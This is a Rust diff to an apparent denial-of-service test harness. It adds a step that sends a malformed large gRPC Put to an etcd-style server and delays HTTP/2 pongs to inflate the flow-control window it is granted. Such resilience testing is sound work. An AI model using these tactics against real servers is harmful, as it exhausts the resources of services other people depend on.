@@ -10,7 +10,7 @@ use std::thread::JoinHandle;
 use std::time::Duration;
 
 use anyhow::{Context, Result, anyhow};
-use bytes::Bytes;
+use bytes::{BufMut, Bytes};
 use futures::future::join_all;
 use nezha_transport::TlsConnector;
 use tokio::io::{AsyncReadExt, AsyncWriteExt};
@@ -27,6 +27,9 @@ const TICK: Duration = Duration::from_millis(50);
 const CALLS_PER_TICK: usize = 500;
 /// Number of HTTP/1.1 connections that start in one tick, so that the first calls do not wait for all.
 const CONNECTIONS_PER_TICK: usize = 200;
+
+/// Flow-control window that a member grants to the calls of a near client, in bytes.
+pub const INITIAL_WINDOW_BYTES: i64 = 256 << 10;
 
 /// What a neighbour has done.
 #[derive(Clone, Debug, Default)]
@@ -95,6 +98,22 @@ impl Neighbour {
     }
 }
 
+/// Uploads a malformed put, and waits until the member has granted a larger window. It grants none to a
+/// connection that has sent little, or whose calls wait.
+async fn grow_window(connection: &mut Http2Connection) -> io::Result<()> {
+    const UPLOAD_BYTES: u32 = 200_000;
+    // The compression flag and the length, and then the message.
+    let mut message = vec![0];
+    message.put_u32(UPLOAD_BYTES);
+    message.put_bytes(0, UPLOAD_BYTES as usize);
+    let id = connection.start("/etcdserverpb.KV/Put", GRPC);
+    connection.send(id, message.into(), true);
+    while connection.initial_window() <= INITIAL_WINDOW_BYTES {
+        connection.exchange(TICK).await?;
+    }
+    Ok(())
+}
+
 struct Attacker {
     attack: Attack,
     address: String,
@@ -157,7 +176,10 @@ impl Attacker {
             _ => Window::Open,
         };
         let mut connection = Http2Connection::open(&self.address, self.tls.as_ref(), window).await?;
-        connection.delay_pongs(self.attack.pong_delay);
+        if !self.attack.pong_delay.is_zero() {
+            connection.delay_pongs(self.attack.pong_delay);
+            grow_window(&mut connection).await?;
+        }
         let (path, is_grpc) = (self.attack.http_path(), self.attack.protocol == Protocol::Grpc);
         let is_endless = is_grpc && self.attack.request.is_stream();
         let ends = !is_endless && !way.is_stalled();
